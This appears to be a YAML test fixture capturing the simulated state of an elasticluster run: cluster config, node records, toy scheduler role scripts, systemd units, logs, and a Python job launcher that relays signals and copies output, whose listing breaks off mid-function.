time: 1767225600
config:
  cloud/test:
    provider: tests.simulation.memory_cloud:MemoryProvider
  login/test:
    image_user: admin
  setup/test:
    provider: ansible
    frontend_groups: toy_master
    compute_groups: toy_worker
  cluster/a:
    cloud: test
    login: test
    setup: test
    image_id: any
    flavor: small
    frontend_nodes: 1
    compute_nodes: 1
  cluster/b:
    cloud: test
    login: test
    setup: test
    image_id: any
    flavor: small
    frontend_nodes: 1
    compute_nodes: 1
record:
  version: 10
  cluster:
    uuid: 535867b8-8b43-4ab0-9683-5bfcc57dd074
    name: a-run-83afc2
    template: a
    owner: root@vm/ce86bc67
    created: 1767225600.0
    cloud:
      type: tests.simulation.memory_cloud:MemoryProvider
      args: {}
      section: test
    setup:
      type: ansible
      args:
        groups:
          frontend:
          - toy_master
          compute:
          - toy_worker
        environment_vars:
          frontend: {}
          compute: {}
        sudo: true
        sudo_user: root
        ansible_roles_path: $LAPTOP/.elasticluster/roles
      section: test
    login:
      user_key_name: elasticluster-key
      user_key_public: ''
      user_key_private: ''
      image_sudo: true
      image_user_sudo: root
      proxy_command: ''
      probe_timeout: 5.0
    kinds:
    - frontend
    - compute
    nodes:
    - name: frontend001
      spec:
        kind: frontend
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-1
      batch: c90fa5c8-b17b-4bb7-ac87-58935d839bbd
      public_ip: null
      private_ip: 127.10.0.1
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    - name: compute001
      spec:
        kind: compute
        image_id: any
        image_user: admin
        flavor: small
        security_group: ''
        image_userdata: ''
        extra: {}
        host: ''
        volume_zone: ''
      state: ready
      instance_id: toy-2
      batch: fe351a34-23aa-4e54-874c-8a7eaf252ec3
      public_ip: null
      private_ip: 127.10.0.2
      ssh_port: 22
      host_keys:
      - ssh-ed25519 AAAA
      failure: null
      market: ''
      pending_uploads: ''
      reported_uploads: ''
      uploads_checked: 0.0
      unsaved_paths: []
    min_nodes: {}
    ssh_to: ''
    start_timeout: 600.0
    start_failure: keep
    ready: true
    secrets:
      ssh_ca_key: $PRIVATE_KEY
      ssh_user_key: $PRIVATE_KEY
      toy_password: $PASSWORD
    extra: {}
    elastic: {}
    limits:
      lifetime: null
      pause_when_idle: 1800.0
      budget: null
      hourly_costs: {}
      default_idle: true
      idle_mode: ''
    timers:
      expires: null
      term: null
      template_lifetime: null
      budget_deadline: null
      coordinator: frontend001
      installed:
      - toy-1
      - toy-2
    ledger:
      prices:
        frontend:small:
          hourly: 2.0
          source: list
          currency: ''
          fetched: 1767225600.0
        compute:small:
          hourly: 2.0
          source: list
          currency: ''
          fetched: 1767225600.0
      meters:
        frontend001:
          since: 1767225600.0
          hourly: 2.0
        compute001:
          since: 1767225600.0
          hourly: 2.0
      spent: 0.0
      incomplete: false
      upper_bound: false
      uptime:
        began: 1767225600.0
        since:
          frontend001: 1767225600.0
          compute001: 1767225600.0
        seconds: 0.0
        incomplete: false
        upper_bound: false
        assumed: 0.0
        settled: 0.0
        ended: {}
      assumed: 0.0
      uncharged: 0.0
    cloud_account: project
    home_server: frontend001
    volumes: []
    adopted: false
    bake: false
    pending_edits: []
    former_groups: {}
    former_users: {}
    autoscale_history: {}
    paused_by: ''
    undelivered_limits: []
    unconfirmed_intervals: []
    runs:
    - name: a-run-83afc2
      id: 74f8ba832a770048
      phase: job
      script: $LAPTOP/job.sh
      args:
      - two words
      upload: $LAPTOP/in
      extra_uploads: []
      exclude: []
      results: $LAPTOP/out
      fetch: []
      allow_failed_jobs: false
      owns_cluster: true
      keep: false
      fetched: ''
      exit_code: 255
      error: ''
      warnings: []
      attempt: 1
      is_kept: false
      is_command: false
      each: ''
      env_names: []
      environment: ''
      cpus: null
      memory_mb: null
      gpus: null
      seconds: null
      directives: []
      repeats_all: false
    kept_runs: []
    open_ports: null
    node_storage: {}
    autoscaler: null
    stored_on: ''
    notify_url: null
    overrides: {}
    has_worked: true
    waiting_edit: null
    fallback: null
    backup: null
    pause_backup: null
    bake_workers: false
    image_builds: {}
    kept_files: null
    config_files:
    - ~/.elasticluster/config
    template_counts:
      frontend: 1
      compute: 1
    rosters: []
  generation: c33e3852-6a08-4c8a-ad19-1d8edd446cd7
storage:
  /.a-run-83afc2.inputs:
    mode: '700'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy:
    mode: '755'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/files:
    mode: '755'
  ? /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/files/demand.py
  : mode: '644'
    text: |
      """Report the demand that a test has saved, and log the requests to close and open nodes."""

      import json
      import sys
      from pathlib import Path

      from elasticluster.playbooks.nodelib import report

      SPOOL = Path("/var/spool/toy")

      saved = SPOOL / "demand.json"
      demand = json.loads(saved.read_text()) if saved.exists() else {"nodes": {}, "jobs": []}
      if len(sys.argv) == 1:
          report(**demand)
      else:
          verb, *names = sys.argv[1:]
          with (SPOOL / "requests").open("a") as log:
              print(verb, *names, file=log)
          closed = [name for name in names if not demand["nodes"][name]["busy"]]
          for name in closed:
              demand["nodes"][name]["state"] = {"close": "closed", "open": "up"}[verb]
          saved.write_text(json.dumps(demand))
          report(**({"closed": closed} if verb == "close" else {}))
  ? /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/files/job.py
  : mode: '644'
    text: |
      """A queue for one array job, which stays queued until its state has been queried."""

      import json
      import os
      import re
      import sys
      from pathlib import Path

      from elasticluster.playbooks.nodelib import report, run

      QUEUE = Path("/var/spool/toy/job.json")


      def describe():
          report(directives=["#TOY"], prologue="export ELASTICLUSTER_TASK=$TOY_TASK ELASTICLUSTER_TASKS=$TOY_TASKS")


      def submit(script):
          QUEUE.parent.mkdir(parents=True, exist_ok=True)
          with QUEUE.open("x") as file:
              json.dump({"script": script, "directory": str(Path.cwd()), "queried": False}, file)
          report(id=41)


      def state(job_id):
          if job_id != "41" or not QUEUE.exists():
              report(state="finished")
              return
          job = json.loads(QUEUE.read_text())
          if not job["queried"]:
              QUEUE.write_text(json.dumps({**job, "queried": True}))
              report(state="queued", reason="the toy is busy", nodes_down=False, jobs=1)
              return
          os.chdir(job["directory"])
          count = int(re.search(r"(?m)^#TOY --tasks (\d+)", Path(job["script"]).read_text())[1])
          for task in range(1, count + 1):
              run("env", f"TOY_TASK={task}", f"TOY_TASKS={count}", job["script"], timeout=120)
          QUEUE.unlink()
          report(state="running")


      def cancel(_job_id):
          QUEUE.unlink()
          report()


      def list_jobs():
          report(directories=[json.loads(QUEUE.read_text())["directory"]] if QUEUE.exists() else [])


      VERBS = {"describe": describe, "submit": submit, "state": state, "cancel": cancel, "list": list_jobs}
      VERBS[sys.argv[1]](*sys.argv[2:])
  ? /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/files/status.py
  : mode: '644'
    text: |
      """Print every field of the status interface."""

      from elasticluster.playbooks.nodelib import output, report

      report(
          workers={
              "compute001": {"state": "idle", "usable": True},
              "compute002": {"state": "offline", "usable": False, "reason": "fan failure"},
          },
          partitions=[{"name": "main", "state": "up", "running": 2, "pending": 3}],
          problems=["the license has expired"],
          notes=[f"queried on {output('cat', '/etc/hostname').strip()}"],
      )
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/meta:
    mode: '755'
  ? /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/meta/service.yml
  : mode: '644'
    text: |
      # Every field and group option of dc28b0ab.
      class: batch
      groups:
        toy_master:
          nodes: 1
          footprint: {services: [toy-master.service]}
        toy_worker:
          nodes: 0+
          runs_jobs: true
          formerly: [toy_client]
        toy_submit:
          informed: true
        toy_store:
          holds_data: true
          own_kernel: true
          settled: true
      answers: toy_master
      secrets: [toy_password]
      group_sets:
        toy: [toy_master, toy_submit]
      notes:
        toy_master: Jobs run one at a time
      releases: {debian: 12-13, ubuntu: '22.04'}
      unsupported:
        - {releases: {debian: 12}, architecture: arm64, group: toy_store, reason: there is no package}
      instead: [slurm_master]
      footprint:
        services: [toy.service]
        files: [/etc/toy/*.conf]
        data: [/var/spool/toy]
        mounts: [/toy]
        links: [/opt/toy]
      pages:
        queue: {group: toy_master, port: 8400, path: /queue, loopback: true, token: toy_password}
      unauthenticated_ports: [8400, 8401-8403, 8404/udp]
      memory_mb: 256
      checked_release: '1.0'
  /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/tasks:
    mode: '755'
  ? /.a-run-83afc2.inputs/535867b8-8b43-4ab0-9683-5bfcc57dd074/files/tmp/tmpp6df6qm7/laptop/.elasticluster/roles/toy/tasks/main.yml
  : mode: '644'
    text: |
      - name: Create the spool directory
        ansible.builtin.file:
          path: /var/spool/toy
          state: directory
          mode: "1777"
  /.history:
    mode: '700'
  /.history/535867b8-8b43-4ab0-9683-5bfcc57dd074:
    mode: '700'
  /.history/535867b8-8b43-4ab0-9683-5bfcc57dd074/cluster.json:
    mode: '600'
    text: |
      {"version": 1, "uuid": "535867b8-8b43-4ab0-9683-5bfcc57dd074", "name": "a-run-83afc2", "template": "a", "created": 1767225600}
  /.history/535867b8-8b43-4ab0-9683-5bfcc57dd074/events-1.jsonl:
    mode: '600'
    text: |
      {"time":1767225600,"kind":"command","level":"info","message":"start began","details":{"action":"start","outcome":"began"}}
      {"time":1767225600,"kind":"limit","level":"info","message":"Limits: pause when idle for 30m"}
      {"time":1767225600,"kind":"command","level":"info","message":"start finished in 1s: ready","details":{"action":"start","outcome":"finished"}}
      {"time":1767225600,"kind":"command","level":"info","message":"run a-run-83afc2: submitted $LAPTOP/job.sh as job 41","details":{"run":"a-run-83afc2","jobs":["41"]}}
  /.history/535867b8-8b43-4ab0-9683-5bfcc57dd074/usage.json:
    mode: '600'
    text: |
      {"time": 1767225600, "final": false, "began": 1767225600, "last_running": 1767225600, "nodes": 2, "counted": true, "node_hours": 0.0, "node_hours_accuracy": "about", "billed": true, "cost": 0.0, "cost_accuracy": "about", "currency": "", "hourly": 4.0, "earlier_node_hours": 0, "earlier_cost": 0, "earlier_incomplete": false, "assumed_node_hours": 0.0, "assumed_cost": 0.0, "unattended": false}
  /.owner-ce86bc67:
    mode: '600'
    text: |
      root@vm/ce86bc67
  /a-run-83afc2.key:
    mode: '600'
    text: $PRIVATE_KEY
  /a-run-83afc2.key.pub:
    mode: '600'
    text: $PUBLIC_KEY
  /a-run-83afc2.known_hosts:
    mode: '600'
    text: |
      frontend001,127.10.0.1 ssh-ed25519 AAAA
      compute001,127.10.0.2 ssh-ed25519 AAAA
  /a-run-83afc2.setup.log:
    mode: '600'
    text: |
      2027-01-08 13:17:09 Running preflight checks
      2027-01-08 13:17:09 The cluster pauses after 30m of inactivity: its nodes power off and keep their data.
      2027-01-08 13:17:09 This cloud may keep billing for instances that are powered off.
      2027-01-08 13:17:09 An idle cluster stays on while a pause would erase a user's files, and `status` then says so.
      2027-01-08 13:17:09 The instances will cost about 4.00 per hour.
      2027-01-08 13:17:09 Creating 2 nodes
      2027-01-08 13:17:09   frontend001: done
      2027-01-08 13:17:09   compute001: done
      2027-01-08 13:17:09 Waiting for 2 nodes to boot
      2027-01-08 13:17:09   frontend001: done
      2027-01-08 13:17:09   compute001: done
      2027-01-08 13:17:09 Connecting to 2 nodes
      2027-01-08 13:17:09   frontend001: done
      2027-01-08 13:17:09   compute001: done
      2027-01-08 13:17:09 Host keys of 2 nodes were accepted on first contact.
      2027-01-08 13:17:09 Configuring 2 nodes
      2027-01-08 13:17:09   frontend001: done
      2027-01-08 13:17:09   compute001: done
      2027-01-08 13:17:09   frontend001: done
      2027-01-08 13:17:09   compute001: done
      2027-01-08 13:17:09 Result: ready
  /a-run-83afc2.trace.jsonl:
    mode: '600'
    text: |
      {"version": 1, "action": "start", "started": 1767225600}
      {"call": "list machines", "at": 0.017, "seconds": 0.0, "failed": false}
      {"phase": "preflight", "nodes": 2, "at": 0.022}
      {"call": "list baked images", "at": 0.042, "seconds": 0.0, "failed": false}
      {"ended": "preflight", "at": 0.043}
      {"phase": "create", "nodes": 2, "at": 0.072}
      {"call": "make machines", "at": 0.073, "seconds": 0.0, "failed": false}
      {"call": "make machines", "at": 0.074, "seconds": 0.0, "failed": false}
      {"node": "frontend001", "phase": "create", "at": 0.075, "failed": false}
      {"node": "compute001", "phase": "create", "at": 0.077, "failed": false}
      {"ended": "create", "at": 0.078}
      {"phase": "boot", "nodes": 2, "at": 0.078}
      {"call": "list machines", "at": 0.078, "seconds": 0.0, "failed": false}
      {"node": "frontend001", "phase": "boot", "at": 0.079, "failed": false}
      {"node": "compute001", "phase": "boot", "at": 0.08, "failed": false}
      {"ended": "boot", "at": 0.08}
      {"phase": "connect", "nodes": 2, "at": 0.08}
      {"node": "frontend001", "phase": "connect", "at": 0.081, "failed": false}
      {"node": "compute001", "phase": "connect", "at": 0.081, "failed": false}
      {"ended": "connect", "at": 0.081}
      {"phase": "setup", "nodes": 2, "at": 0.641}
      {"node": "frontend001", "phase": "setup", "at": 0.642, "failed": false}
      {"node": "compute001", "phase": "setup", "at": 0.642, "failed": false}
      {"node": "frontend001", "phase": "setup", "at": 0.645, "failed": false}
      {"node": "compute001", "phase": "setup", "at": 0.645, "failed": false}
      {"ended": "setup", "at": 0.646}
      {"seconds": 0.752, "cpu": 0.296, "error": ""}
instances:
- id: toy-1
  state: running
  tags:
    uuid: 535867b8-8b43-4ab0-9683-5bfcc57dd074
    name: a-run-83afc2
    template: a
    owner: root@vm/ce86bc67
    created: '2026-01-01T00:00:00+00:00'
    kind: frontend
    batch: c90fa5c8-b17b-4bb7-ac87-58935d839bbd
    node: ''
  public_ip: null
  private_ip: 127.10.0.1
  ssh_port: 22
  launch_index: 0
  reason: ''
  started_at: 0.0
  stopped_at: 0.0
  market: ''
  zone: ''
  flavor: small
  address_from: ''
  fixed_ip: ''
  pausable: true
  image: ''
  primary_interface: ''
- id: toy-2
  state: running
  tags:
    uuid: 535867b8-8b43-4ab0-9683-5bfcc57dd074
    name: a-run-83afc2
    template: a
    owner: root@vm/ce86bc67
    created: '2026-01-01T00:00:00+00:00'
    kind: compute
    batch: fe351a34-23aa-4e54-874c-8a7eaf252ec3
    node: ''
  public_ip: null
  private_ip: 127.10.0.2
  ssh_port: 22
  launch_index: 0
  reason: ''
  started_at: 0.0
  stopped_at: 0.0
  market: ''
  zone: ''
  flavor: small
  address_from: ''
  fixed_ip: ''
  pausable: true
  image: ''
  primary_interface: ''
machines:
  frontend001:
    /etc/group: &id001
      mode: '644'
      text: |
        admin:x:0:
    /etc/hostname:
      mode: '644'
      text: |
        frontend001
    /etc/os-release: &id002
      mode: '644'
      text: |
        ID=debian
        VERSION_ID=13
        PRETTY_NAME="Debian 13"
    /etc/passwd: &id003
      mode: '644'
      text: |
        admin:x:0:0::/home/admin:/bin/sh
    /etc/systemd:
      mode: '755'
    /etc/systemd/system:
      mode: '755'
    /etc/systemd/system/elasticluster-limits-monitor.service: &id004
      mode: '644'
      text: |
        [Unit]
        ConditionPathExists=/var/lib/elasticluster-limits/monitor.json
        [Service]
        ExecStart=/usr/bin/env python3 -I /var/lib/elasticluster-limits/monitor.py
        Restart=always
        RestartSec=10
        OOMScoreAdjust=-900
        [Install]
        WantedBy=multi-user.target
    /etc/systemd/system/elasticluster-limits.service: &id005
      mode: '644'
      text: |
        [Service]
        Type=oneshot
        TimeoutStartSec=120
        LogLevelMax=notice
        ExecStart=/bin/sh /var/lib/elasticluster-limits/check.sh
    /etc/systemd/system/elasticluster-limits.timer: &id006
      mode: '644'
      text: |
        [Timer]
        OnActiveSec=1
        OnUnitInactiveSec=10
        AccuracySec=1
        [Install]
        WantedBy=timers.target
    /home/admin:
      mode: '755'
    /home/admin/elasticluster-runs:
      mode: '755'
    /home/admin/elasticluster-runs/a-run-83afc2:
      mode: '700'
    /home/admin/elasticluster-runs/a-run-83afc2/baseline:
      mode: '644'
      text: '{"input.txt": [33188, 5, 1799414228931164090, "", 1799414230153354342],
        "job.sh": [33261, 156, 1799414230184485693, "", 1799414230184485693]}'
    /home/admin/elasticluster-runs/a-run-83afc2/command:
      mode: '644'
      text: '["/bin/sh", "/home/admin/elasticluster-runs/a-run-83afc2/work/job.sh",
        "two words"]'
    /home/admin/elasticluster-runs/a-run-83afc2/id:
      mode: '644'
      text: '"74f8ba832a770048"'
    /home/admin/elasticluster-runs/a-run-83afc2/job:
      mode: '644'
      text: '{"id": "41", "more": [], "note": null}'
    /home/admin/elasticluster-runs/a-run-83afc2/launch.json:
      mode: '755'
      text: '{"script": "work/job.sh", "argv0": "/bin/sh", "environment": {"ELASTICLUSTER_RUN":
        "/home/admin/elasticluster-runs/a-run-83afc2/work"}, "path": [], "site_variables":
        [], "resources": {}, "first_task": 1, "index_variables": [], "task_logs":
        "task-logs", "requeues": false}'
    /home/admin/elasticluster-runs/a-run-83afc2/launcher.py:
      mode: '755'
      text: |
        """Run one task of a job on a worker. Python 3.8, standard library only.

        The task's output goes both to the scheduler and to ``tasks/`` in the run's directory. Its exit code is saved
        there too, because schedulers forget finished jobs. Otherwise, neither the script nor the scheduler should
        notice this process: the script inherits its state and receives its signals, and both end the same way.
        """

        from __future__ import annotations

        import contextlib
        import fcntl
        import filecmp
        import json
        import math
        import os
        import resource
        import select
        import signal
        import sys
        import time
        from pathlib import Path
        from typing import Any, NamedTuple, NoReturn

        ROOT = Path(__file__).parent
        NAMES = "HUP INT QUIT ABRT USR1 USR2 ALRM TERM CONT URG XCPU VTALRM PROF WINCH IO PWR"
        RELAYED = {*(signal.Signals[f"SIG{name}"] for name in NAMES.split()), *range(signal.SIGRTMIN, signal.NSIG)}
        STOPPING = {signal.SIGHUP, signal.SIGINT, signal.SIGTERM, signal.SIGUSR1, signal.SIGUSR2, signal.SIGXCPU}
        BROADCAST_SECONDS = 1  # the longest that a scheduler takes to signal all of a job's processes
        DRAIN_SECONDS = 1  # `tee` outlives the script briefly, but other background processes may never end
        TICK_SECONDS = 0.1
        PIPE_SIZE = 1 << 20
        F_SETPIPE_SZ = 1031  # in fcntl since Python 3.10


        class Task(NamedTuple):
            """A task's number, and with ``--each``, its line. `total` is the size of its array or list."""

            number: int
            total: int
            line: str | None = None


        class Stream:
            """A pipe that replaces one of the script's descriptors, and is copied to that descriptor and to logs.

            An `ordered` pipe holds a single write. Since epoll reports pipes in the order in which they were filled,
            two of them can be merged without reordering anything.
            """

            def __init__(self, descriptor: int, logs: list[Path], *, ordered: bool) -> None:
                self.descriptor, self.error = descriptor, ""
                self.reader, self.writer = os.pipe2(os.O_CLOEXEC | (os.O_DIRECT if ordered else 0))
                os.set_blocking(self.reader, False)
                with contextlib.suppress(OSError):  # above the user's limit
                    fcntl.fcntl(self.reader, F_SETPIPE_SZ, 1 if ordered else PIPE_SIZE)
                self._logs = [os.open(log, os.O_WRONLY | os.O_APPEND | os.O_CREAT, 0o666) for log in logs]
                self._size = resource.getpagesize() if ordered else PIPE_SIZE

            def copy(self) -> bool:
                """Copy the pipe's contents, and return whether there were any."""
                try:
                    data = os.read(self.reader, self._size)
                except BlockingIOError:
                    return False
                for target in (self.descriptor, *self._logs):
                    rest = data
                    try:
                        while rest:
                            rest = rest[os.write(target, rest) :]
                    except OSError as error:  # a full disk does not end a job
                        self.error = error.strerror or str(error)
                return bool(data)

            def flush(self) -> None:
                for log in self._logs:
                    with contextlib.suppress(OSError):
                        os.close(os.dup(log))  # closing makes the data visible over NFS


        class Relay:
            """Passes on the signals that were meant for the script, but not those that it has received itself.

            A scheduler signals either the job's first process, which is this one, or all of its processes. An idle
            child, the witness, tells the two apart, because it receives only the second kind.
            """

            def __init__(self, script: int) -> None:
                self._script = script
                self.received: set[int] = set()
                self._due: dict[int, float] = {}
                self._witnessed: dict[int, float] = {}
                self.wakeup, own = os.pipe2(os.O_NONBLOCK)
                self._reports, report = os.pipe2(os.O_NONBLOCK)
                lifeline, held = os.pipe()
                for signum in (*RELAYED, signal.SIGCHLD):
                    signal.signal(signum, lambda *_: None)
                self._witness = os.fork()
                signal.set_wakeup_fd(own if self._witness else report, warn_on_full_buffer=False)
                signal.pthread_sigmask(signal.SIG_UNBLOCK, RELAYED)
                if not self._witness:
                    os.close(held)
                    os.read(lifeline, 1)  # returns if the launcher gets SIGKILL, which it cannot pass on
                    with contextlib.suppress(OSError):
                        os.kill(script, signal.SIGKILL)
                    os._exit(0)

            def update(self) -> None:
                now = time.monotonic()
                for signum in RELAYED.intersection(read_available(self.wakeup)):
                    self.received.add(signum)
                    self._due.setdefault(signum, now + BROADCAST_SECONDS)
                has_reported = bool(self._due) and self._is_witness_idle()  # on a busy node, it may lag behind
                self._witnessed.update(dict.fromkeys(read_available(self._reports), now))
                for signum, due in list(self._due.items()):
                    if self._witnessed.get(signum, -math.inf) >= due - 2 * BROADCAST_SECONDS:
                        del self._due[signum]
                    elif now >= due and has_reported:
                        del self._due[signum]
                        with contextlib.suppress(PermissionError):  # after `exec sudo`
                            os.kill(self._script, signum)

            def _is_witness_idle(self) -> bool:
                return Path(f"/proc/{self._witness}/stat").read_text().rpartition(")")[2].split()[0] not in "RD"

            def close(self) -> None:
                os.kill(self._witness, signal.SIGKILL)
                os.waitpid(self._witness, 0)


        def read_available(descriptor: int) -> bytes:
            try:
                return os.read(descriptor, 4096)
            except BlockingIOError:
                return b""


        def load(name: str) -> Any:
            try:  # over NFS, a deleted file may still seem to exist
                return json.loads((ROOT / name).read_text())
            except FileNotFoundError:
                return {}


        def find_task() -> Task:
            index = int(os.environ.get("ELASTICLUSTER_TASK") or 0)
            if "ELASTICLUSTER_OFFSET" not in os.environ:
                return Task(index, int(os.environ.get("ELASTICLUSTER_TASKS") or 1))
            listed = load("tasks/list")
            position = int(os.environ["ELASTICLUSTER_OFFSET"]) + index - load("launch.json")["first_task"]
            number = listed["order"][position]
            return Task(number, len(listed["lines"]), listed["lines"][str(number)])


        def has_succeeded(task: Task) -> bool:
            """Return whether a task is being started again although its work is done.

            A script may also exit with 0 in order to continue later: after a signal, or after requeueing itself.
            """
            if (task.total == 1 and task.line is None) or load("launch.json")["requeues"]:
                return False
            status = load(f"tasks/{task.number}.json")
            return status.get("exit_code") == 0 and not status.get("signalled")


        def find_log(task: Task) -> Path | None:
            """Return the file with the task's errors: its own log, or else the scheduler's."""
            if task.line is None:
                log = Path(os.path.realpath("/proc/self/fd/2"))
                return log if log.is_file() else None
            log = ROOT.resolve() / "work" / str(load("launch.json")["task_logs"]) / f"{task.number}.log"
            log.parent.mkdir(exist_ok=True)
            return log


        def save_status(path: Path, **status: Any) -> None:
            temporary = path.with_suffix(".new")
            with temporary.open("w") as file:
                json.dump({**status, "session": os.getsid(0)}, file)
                file.flush()
                os.fsync(file.fileno())
            temporary.replace(path)


        def is_first_job() -> bool:
            """Return whether this is the run's own job, and not a copy that it has submitted."""
            job, offset = os.environ.get("ELASTICLUSTER_JOB") or "unknown", os.environ.get("ELASTICLUSTER_OFFSET")
            claim = ROOT / (f"tasks/{offset}.claim" if offset else "first-job")
            with contextlib.suppress(FileExistsError):
                claim.symlink_to(job)
            return os.readlink(claim) == job  # noqa: PTH115 - Python 3.8


        def build_environment(task: Task | None, settings: dict[str, Any]) -> dict[str, str]:
            items = os.fsdecode(Path("/proc/self/environ").read_bytes()).split("\0")
            environment = dict(item.split("=", 1) for item in items if "=" in item[1:])
            for name in ("ELASTICLUSTER_JOB", "ELASTICLUSTER_OFFSET"):
                environment.pop(name, None)
            if task and task.line is not None:
                environment.update(ELASTICLUSTER_TASK=str(task.number), ELASTICLUSTER_TASKS=str(task.total))
                environment.update(dict.fromkeys(settings.get("index_variables", ()), str(task.number)))
            environment.update({**settings["environment"], **load("variables")})
            if settings["path"]:
                environment["PATH"] = os.pathsep.join([*settings["path"], environment.get("PATH", os.defpath)])
            return environment


        def insert_line(arguments: list[str], line: str) -> list[str]:
            if any("{}" in argument for argument in arguments):
                return [argument.replace("{}", line) for argument in arguments]
            return [*arguments, line]


        def execute_script(task: Task | None) -> NoReturn:
            """Replace this process with the script, undoing what Python changed when it started.

            There is no `task` in a copy of the job that the script has submitted.
            """
            ignored, *arguments = sys.argv[1:]
            for signum in (signal.SIGPIPE, signal.SIGXFSZ):
                was_ignored = int(ignored.split()[-1], 16) >> (signum - 1) & 1
                signal.signal(signum, signal.SIG_IGN if was_ignored else signal.SIG_DFL)
            settings = load("launch.json")
            program, *command = load("command")
            script, original = ROOT / settings["script"], ROOT / "original" / settings["script"]
            first = command.index(str(script)) + 1
            if not task and arguments:  # they replace those of the run
                del command[first:]
            if task and task.line is not None:
                command[first:] = insert_line(command[first:], task.line)
            if not script.is_file() or not filecmp.cmp(script, original, shallow=False):  # schedulers run a copy
                command[first - 1] = str(original)
            try:
                argv = [settings["argv0"], *command, *arguments]
                os.execvpe(program, argv, build_environment(task, settings))  # noqa: S606
            except OSError as error:
                os.write(2, os.fsencode(f"{script.name}: cannot run {program}: {error.strerror}\n"))
                os._exit(127 if isinstance(error, FileNotFoundError) else 126)


        def start_script(task: Task, streams: list[Stream]) -> tuple[int, Relay]:
            """Return the script's process ID and its relay. The script starts only once the witness exists."""
            mask, (gate, opener) = signal.pthread_sigmask(signal.SIG_BLOCK, RELAYED), os.pipe()
            if pid := os.fork():
                relay = Relay(pid)
                os.write(opener, b"\0")
                return pid, relay
            os.close(opener)
            os.read(gate, 1)
            for stream in streams:
                os.dup2(stream.writer, stream.descriptor)
            signal.pthread_sigmask(signal.SIG_SETMASK, mask)
            execute_script(task)


        def supervise(task: Task, streams: list[Stream]) -> tuple[int, bool]:
            """Run the script, and copy its output. Return its wait status, and whether it was told to stop."""
            pipes, events = {stream.reader: stream for stream in streams}, select.epoll()
            for reader in pipes:
                events.register(reader, select.EPOLLIN | select.EPOLLET)
            script, relay = start_script(task, streams)
            events.register(relay.wakeup, select.EPOLLIN)
            ended = status = 0
            next_tick = 0.0
            while not ended:
                ready = [descriptor for descriptor, _ in events.poll(TICK_SECONDS)]
                for stream in streams:  # ssh and others set O_NONBLOCK, which would have no effect on a file
                    os.set_blocking(stream.writer, True)
                for reader in filter(pipes.__contains__, ready):
                    pipes[reader].copy()
                if relay.wakeup in ready or time.monotonic() >= next_tick:
                    relay.update()
                    for stream in streams:
                        stream.flush()
                    ended, status = os.waitpid(script, os.WNOHANG)
                    next_tick = time.monotonic() + TICK_SECONDS
            relay.close()
            events.unregister(relay.wakeup)
            drain(events, pipes)
            return status, bool(STOPPING & relay.received)


        def drain(events: select.epoll, pipes: dict[int, Stream]) -> None:
            for stream in pipes.values():
                os.close(stream.writer)
            deadline = time.monotonic() + DRAIN_SECONDS
            is_last = False
            while pipes and not is_last:
                is_last = time.monotonic() > deadline
                for reader, event in events.poll(TICK_SECONDS):
                    pipes[reader].copy()
                    if event & select.EPOLLHUP:
                        while pipes[reader].copy():
                            pass
                        del pipes[reader]


        def list_unset_variables(task: Task) -> list[str]:
            """Return the other sites' variables that the script needs, but does not get."""
            settings = load("launch.json")
            environment = build_environment(task, settings)
            return [name for name in settings.get("site_variables", ()) if name not in environment]


        def exit_like(status: int) -> NoReturn:
            """End with this wait status, since schedulers distinguish a signal from an exit code."""
            if os.WIFSIGNALED(status):
                resource.setrlimit(resource.RLIMIT_CORE, (0, 0))
                with contextlib.suppress(OSError):  # SIGKILL
                    signal.signal(os.WTERMSIG(status), signal.SIG_DFL)
                os.kill(os.getpid(), os.WTERMSIG(status))
            os._exit(get_exit_code(status))


        def get_exit_code(status: int) -> int:
            return 128 + os.WTERMSIG(status) if os.WIFSIGNALED(status) else os.WEXITSTATUS(status)


        def main() -> NoReturn:
            with contextlib.suppress(FileNotFoundError):  # the job may start before `submit.present_as_script` ends
                (ROOT / "source.next").replace(ROOT / "source")
            if not is_first_job():
                execute_script(None)
            Path("/proc/self/comm").write_text("elasticluster")  # out of reach of a script's `killall python3`
            task = find_task()
            if has_succeeded(task):
                sys.exit(0)
            result, out, err = (ROOT / "tasks" / f"{task.number}.{suffix}" for suffix in ("json", "out", "err"))
